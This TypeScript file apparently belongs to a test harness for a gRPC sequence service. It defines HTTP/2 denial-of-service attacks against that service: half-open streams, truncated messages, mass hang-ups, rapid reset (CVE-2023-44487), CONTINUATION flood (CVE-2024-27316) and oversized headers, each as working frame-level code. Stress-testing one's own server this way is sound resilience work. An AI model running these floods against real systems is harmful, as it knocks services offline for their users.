import { pause } from '../../harness/until.js';
import { OpsFrame } from '../../../src/rpc/gen/seqsvr/v1/seq.js';
import { type Attack, keep } from '../attack.js';
import { message } from './calls.js';
import {
  callHeaders,
  FLAGS,
  frame,
  headerFrames,
  RawConnection,
  type Target,
  TYPES,
} from '../../harness/network/raw-http2.js';

const NEXT = '/seqsvr.v1.SeqService/Next';
const EXCHANGE = '/seqsvr.v1.SeqService/Exchange';
const HALF_OPEN_STREAMS = 20_000;
/** As many as a server lets one connection have. */
const STREAMS_OF_ONE = 256;
const FLOODING_CONNECTIONS = 8;
const BURST = 100;
/** How long streams are held before they are let go. */
const HOLD_MS = 500;
const HOLD_LONG_MS = 10_000;
/** As many calls as a server takes on one connection, and nearly as many as it takes in all. */
const CROWD = { connectionCount: 99, streamCount: 100 };
const FEW = { connectionCount: 3, streamCount: 10 };
const CANCEL = Buffer.from([0, 0, 0, 8]);

/** What HTTP/2 lets in of one stream before somebody reads it, a little less than 64 KiB. */
const UNREAD = Array.from({ length: 7 }, (_, at) => opsFrame(at + 1, 1_024));

/** Attacks by calls that are no calls: their headers, their beginnings, their ends. */
export const STREAM_ATTACKS: readonly Attack[] = [
  {
    name: 'half-open-streams',
    what: '20,000 calls whose headers come, and nothing after them',
    run: (target) =>
      keep(Math.ceil(HALF_OPEN_STREAMS / STREAMS_OF_ONE), () =>
        openStreams(target, callHeaders(NEXT), Buffer.alloc(0)),
      ),
  },
  {
    name: 'half-messages',
    what: '20,000 streams with a message of 4 MiB of which 200 bytes come',
    run: (target) =>
      keep(Math.ceil(HALF_OPEN_STREAMS / STREAMS_OF_ONE), () =>
        openStreams(target, callHeaders(EXCHANGE), halfMessage(200)),
      ),
    light: {
      what: '512 streams, which is twice what may wait for a first message',
      run: (target) => keep(2, () => openStreams(target, callHeaders(EXCHANGE), halfMessage(200))),
    },
  },
  {
    name: 'hang-ups',
    what: '10,000 streams that began well, and end all at once with their connections, again and again',
    run: (target) => keep(1, () => fillAndHangUp(target, { ...CROWD, data: [opsFrame(1, 1)], holdMs: HOLD_MS })),
    light: {
      what: '30 streams every 2 s',
      run: (target) => keep(1, () => fillAndHangUp(target, { ...FEW, data: [opsFrame(1, 1)], holdMs: 2_000 })),
    },
  },
  {
    name: 'unread-frames',
    what: '10,000 streams, each with as many frames as come in without being read',
    run: (target) => keep(1, () => fillAndHangUp(target, { ...CROWD, data: UNREAD, holdMs: HOLD_LONG_MS })),
    light: {
      what: '30 streams',
      run: (target) => keep(1, () => fillAndHangUp(target, { ...FEW, data: UNREAD, holdMs: HOLD_LONG_MS })),
    },
  },
  {
    name: 'rapid-reset',
    what: 'calls that are taken back in the same breath (CVE-2023-44487)',
    run: (target) => keep(FLOODING_CONNECTIONS, () => resetCalls(target)),
    light: { what: 'one connection', run: (target) => keep(1, () => resetCalls(target)) },
  },
  {
    name: 'continuation-flood',
    what: 'headers that never end (CVE-2024-27316)',
    run: (target) =>
      keep(FLOODING_CONNECTIONS, async () => {
        const connection = await RawConnection.greet(target);
        if (connection === undefined) return;
        await connection.send(frame({ type: TYPES.headers, stream: 1, payload: callHeaders(NEXT) }));
        const more = frame({
          type: TYPES.continuation,
          stream: 1,
          payload: callHeaders(NEXT, [['x-more', 'm'.repeat(16_000)]]),
        });
        while (await connection.send(more)) target.note('frames');
      }),
  },
  {
    name: 'large-headers',
    what: 'calls with 60 KiB of metadata, as many as are let in',
    run: (target) => keep(FLOODING_CONNECTIONS, () => openLargeCalls(target)),
    light: { what: '40 calls a second', run: (target) => keep(1, () => openLargeCalls(target, { restMs: 25 })) },
  },
];

/** A message of 4 MiB, so the prefix says; `count` bytes of it. */
function halfMessage(count: number): Buffer {
  const prefix = Buffer.alloc(5);
  prefix.writeUInt32BE(4 * 1024 * 1024, 1);
  return Buffer.concat([prefix, Buffer.alloc(count)]);
}

async function openStreams(target: Target, headers: Buffer, data: Buffer): Promise<void> {
  const connection = await RawConnection.greet(target);
  if (connection === undefined) return;
  const opening = (stream: number): Buffer => {
    const head = frame({ type: TYPES.headers, flags: FLAGS.endHeaders, stream, payload: headers });
    return data.length === 0 ? head : Buffer.concat([head, frame({ type: TYPES.data, stream, payload: data })]);
  };
  for (let at = 0; at < STREAMS_OF_ONE && (await connection.send(opening(1 + 2 * at))); at += 1) target.note('streams');
  await connection.over;
}

interface Fill {
  readonly connectionCount: number;
  /** On each connection. */
  readonly streamCount: number;
  readonly data: readonly Buffer[];
  readonly holdMs: number;
}

/** Opens streams that send `data`, and ends them all at once after `holdMs`. */
async function fillAndHangUp(target: Target, { connectionCount, streamCount, data, holdMs }: Fill): Promise<void> {
  const headers = callHeaders(EXCHANGE);
  const open = async (): Promise<RawConnection | undefined> => {
    const connection = await RawConnection.greet(target);
    for (let stream = 1; stream < 2 * streamCount; stream += 2) {
      const head = frame({ type: TYPES.headers, flags: FLAGS.endHeaders, stream, payload: headers });
      const rest = data.map((payload) => frame({ type: TYPES.data, stream, payload }));
      if ((await connection?.send(Buffer.concat([head, ...rest]))) !== true) break;
      target.note('streams');
    }
    return connection;
  };
  const connections = await Promise.all(Array.from({ length: connectionCount }, open));
  await pause(holdMs);
  for (const connection of connections) connection?.close();
}

/** A frame whose operations are STRICT: it is not answered at once. */
function opsFrame(id: number, opCount: number): Buffer {
  const versions = { routingVersion: undefined, heardVersion: undefined, strict: true };
  const uids = Array.from({ length: opCount }, (_, at) => BigInt(500_000 + at));
  return message(
    OpsFrame.encode({
      id,
      ...versions,
      timeoutMs: 0,
      uids,
      counts: [],
      floors: [],
      floorPlaces: [],
      traceparent: '',
      keys: Buffer.alloc(0),
      keyEnds: [],
      kinds: [],
      reservationIds: Buffer.alloc(0),
      reservationIdEnds: [],
      settleSeqs: [],
      cancels: [],
    }).finish(),
  );
}

async function resetCalls(target: Target): Promise<void> {
  const connection = await RawConnection.greet(target);
  if (connection === undefined) return;
  for (let stream = 1; await connection.send(resets(stream)); stream += 2 * BURST) target.note('streams', BURST);
}

function resets(firstStream: number): Buffer {
  const payload = callHeaders(NEXT);
  return Buffer.concat(
    Array.from({ length: BURST }, (_, at) => firstStream + 2 * at).flatMap((stream) => [
      frame({ type: TYPES.headers, flags: FLAGS.endHeaders, stream, payload }),
      frame({ type: TYPES.rstStream, stream, payload: CANCEL }),
    ]),
  );
}

/** 60 KiB in one block: a HEADERS frame and what is left in CONTINUATION frames. */
async function openLargeCalls(target: Target, { restMs = 0 } = {}): Promise<void> {
  const block = callHeaders(
    NEXT,
    Array.from({ length: 60 }, (_, at) => [`x-more-${at}`, 'm'.repeat(1_000)] as const),
  );
  const connection = await RawConnection.greet(target);
  if (connection === undefined) return;
  for (let stream = 1; await connection.send(headerFrames(block, stream)); stream += 2) {
    target.note('streams');
    if (restMs > 0) await pause(restMs);
  }
}
